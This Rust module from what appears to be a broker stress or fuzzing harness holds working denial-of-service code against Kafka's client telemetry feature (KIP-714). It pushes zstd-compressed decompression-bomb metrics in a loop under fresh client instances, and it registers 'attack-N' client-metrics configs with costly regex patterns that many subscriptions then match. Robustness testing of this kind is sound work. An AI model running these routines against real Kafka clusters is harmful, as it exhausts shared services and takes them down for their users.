//! Abuse of client telemetry (KIP-714).

use std::io;

use fuzz_bodies::schema::put_varint;
use kafka_protocol::messages::ApiKey;
use storage::compression::{Codec, compress};

use super::Target;
use crate::raw::{RawClient, array, text};

/// Encodes Kafka's compact bytes: a varint of length + 1, then the data.
fn compact(bytes: &[u8]) -> Vec<u8> {
    let mut out = Vec::new();
    put_varint(&mut out, bytes.len() as u32 + 1);
    out.extend(bytes);
    out
}

/// Encodes a length-delimited Protobuf field.
fn field(number: u32, content: &[u8]) -> Vec<u8> {
    let mut out = Vec::new();
    put_varint(&mut out, number << 3 | 2);
    put_varint(&mut out, content.len() as u32);
    out.extend(content);
    out
}

/// An OTLP resource with many attributes and data points, which compresses well.
fn metrics() -> Vec<u8> {
    let attribute = field(1, &[field(1, b"k"), field(2, &field(1, b"v"))].concat());
    // A NumberDataPoint with as_int.
    let point = field(1, &[&[6 << 3 | 1][..], &1_u64.to_le_bytes()].concat());
    let metric = field(2, &[field(1, b"m"), field(5, &point.repeat(200_000))].concat());
    field(1, &[field(1, &attribute.repeat(200_000)), field(2, &metric)].concat())
}

/// Requests a subscription. Returns the encoded client instance id and subscription id.
fn subscription(client: &mut RawClient, target: &Target<'_>) -> io::Result<Vec<u8>> {
    // GetTelemetrySubscriptions v0, with no id and no tagged fields.
    client.request(ApiKey::GetTelemetrySubscriptions, 0, &[0; 17])?;
    let answer = client.await_response(|| target.is_running())?;
    // Skip the correlation id, tagged fields, throttle time and error code.
    answer
        .get(11..31)
        .map(<[u8]>::to_vec)
        .ok_or_else(|| io::ErrorKind::UnexpectedEof.into())
}

/// Pushes large metrics, each time as a new client instance.
pub(super) fn pushes(target: &Target<'_>) -> io::Result<()> {
    const ZSTD: u8 = 4;
    let metrics = compress(Codec::Zstd, None, &metrics()).map_err(io::Error::other)?;
    let mut client = target.open()?;
    while target.is_running() {
        let ids = subscription(&mut client, target)?;
        let is_terminating = 0;
        let body = [&ids[..], &[is_terminating, ZSTD], &compact(&metrics), &[0]].concat();
        client.request(ApiKey::PushTelemetry, 0, &body)?;
        client.await_response(|| target.is_running())?;
    }
    Ok(())
}

/// Creates subscriptions with expensive patterns and the maximum number of metrics, then many client instances that
/// match them.
pub(super) fn subscriptions(target: &Target<'_>) -> io::Result<()> {
    const CLIENT_METRICS: u8 = 16;
    const SET: u8 = 0;
    let mut client = target.open()?;
    let patterns = ["client_id=(?:|abcdefgh){100}.*"; 16].join(",");
    let metrics: Vec<String> = (0..256).map(|number| number.to_string()).collect();
    let config = |name: &str, value: &str| [text(name), vec![SET], text(value)].concat();
    let resource = |_| {
        let configs = array([config("match", &patterns), config("metrics", &metrics.join(","))]);
        [
            vec![CLIENT_METRICS],
            text(&format!("attack-{}", target.next_id() % 100)),
            configs,
        ]
        .concat()
    };
    while target.is_running() {
        let body = [array((0..50).map(resource)), vec![0]].concat();
        client.request(ApiKey::IncrementalAlterConfigs, 0, &body)?;
        client.await_response(|| target.is_running())?;
        for _ in 0..500 {
            subscription(&mut client, target)?;
        }
    }
    Ok(())
}
